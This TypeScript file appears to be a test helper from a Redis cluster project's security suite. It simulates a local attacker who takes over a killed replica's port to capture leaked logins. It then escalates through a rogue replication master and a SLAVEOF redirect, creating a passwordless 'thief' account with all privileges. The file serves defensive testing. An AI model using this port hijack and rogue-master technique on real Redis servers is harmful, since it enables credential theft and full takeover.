import { readFileSync } from "node:fs";
import { once } from "node:events";
import { join } from "node:path";
import { createServer } from "node:tls";
import { pollUntil } from "../../src/base/clock.ts";
import { requireNode } from "../../src/engine/context.ts";
import { connect } from "../../src/redis/connection.ts";
import { probeListen } from "../../src/runtimes/control-plane/processes/port-probes.ts";
import { getConnectTarget } from "../../src/config/topology.ts";
import { RogueMaster } from "./rogue-master.ts";
import { probeAccess, findLeakedLogins, type LoginAttempt } from "./access-probe.ts";
import type { LiveCluster } from "./live-cluster.ts";
import { ForeignListener } from "./foreign-listener.ts";
import { waitFor } from "./wait-timeout.ts";

const POLL_OPTIONS = { timeoutMs: 30_000, intervalMs: 100 };
const ATTACKER_LOGIN = { username: "thief", password: "any" };

/**
 * Simulates a local attacker who listens on the port of a killed replica and exploits what is sent there.
 * Returns the credentials that the attacker obtains.
 */
export async function hijackReplicaPort(cluster: LiveCluster): Promise<LoginAttempt[]> {
  const victim = cluster.listDataNodeIds().at(-1) ?? "";
  await cluster.kill(victim);
  const { port } = requireNode(cluster.topology, victim);
  // A killed server counts as stopped once its main thread has exited, but its sockets stay open until its last thread exits.
  const isFree = async () => (await probeListen({ host: "127.0.0.1", port })) === null;
  await waitFor(`${victim} to release port ${port}`, isFree, POLL_OPTIONS);
  if (cluster.topology.security.tls !== null) return captureLoginsOverTls(cluster, port);
  const listener = await ForeignListener.listen(port);
  try {
    const getCapturedLogins = () =>
      Promise.resolve(findLeakedLogins(cluster, listener.getReceivedText().join("")));
    if (cluster.topology.security.auth === "off") return await getCapturedLogins();
    // allow-poll: a timeout means that the attack has failed
    const logins = await pollUntil(
      async () => ((await getCapturedLogins()).length > 0 ? getCapturedLogins() : null),
      POLL_OPTIONS,
    );
    return logins === null ? [] : await escalatePrivileges(cluster, logins);
  } finally {
    await listener.stop();
  }
}

/**
 * Tries to gain admin access with the captured logins, and returns them with the attacker's own login if the
 * attack applies. An attacker who can make a node replicate from a rogue master can run any command on that
 * node.
 */
async function escalatePrivileges(cluster: LiveCluster, logins: LoginAttempt[]): Promise<LoginAttempt[]> {
  const privileges = await probeAccess(cluster, logins);
  if (!privileges.includes("change the master") || privileges.includes("administer")) return logins;
  const master = await RogueMaster.startWithCommand(
    "ACL",
    "SETUSER",
    "thief",
    "on",
    "nopass",
    "~*",
    "&*",
    "+@all",
  );
  try {
    const node = requireNode(cluster.topology, cluster.listDataNodeIds()[1] ?? "");
    const redirectReplication = async (login: LoginAttempt) => {
      const redis = await connect({ ...getConnectTarget(node), ...login, timeoutMs: 3_000 });
      await redis.call("SLAVEOF", "127.0.0.1", master.port).finally(() => redis.close());
    };
    await Promise.allSettled(logins.map(redirectReplication));
    const hasAdminAccess = async () =>
      (await probeAccess(cluster, [ATTACKER_LOGIN])).includes("administer") || null;
    // allow-poll: a timeout means that the attack has failed
    await pollUntil(hasAdminAccess, POLL_OPTIONS);
    return [...logins, ATTACKER_LOGIN];
  } finally {
    master.close();
  }
}

/**
 * Listens on the port with TLS and returns the credentials received, which should be none. Uses the
 * application's certificate, the most trusted one that an attacker could have.
 */
async function captureLoginsOverTls(cluster: LiveCluster, port: number): Promise<LoginAttempt[]> {
  const readTlsFile = (name: string) => readFileSync(join(cluster.topology.stateDir, "tls", name));
  let received = "";
  let connectionCount = 0;
  const server = createServer(
    { cert: readTlsFile("client.crt"), key: readTlsFile("client.key") },
    (socket) => {
      socket
        .on("error", () => {})
        .on("data", (bytes) => {
          received += bytes.toString("latin1");
          socket.write("+OK\r\n");
        });
    },
  );
  server.on("connection", () => void connectionCount++).on("tlsClientError", () => {});
  server.listen(port, "127.0.0.1");
  await once(server, "listening");
  try {
    // Wait for two connections per Sentinel, so that every Sentinel has seen the certificate.
    const expectedConnections = 2 * cluster.listSentinelIds().length;
    await waitFor(
      `${expectedConnections} connections on the stopped node's port`,
      async () => connectionCount >= expectedConnections || null,
      { ...POLL_OPTIONS, describeState: () => ({ connectionCount }) },
    );
    return findLeakedLogins(cluster, received);
  } finally {
    server.close();
  }
}
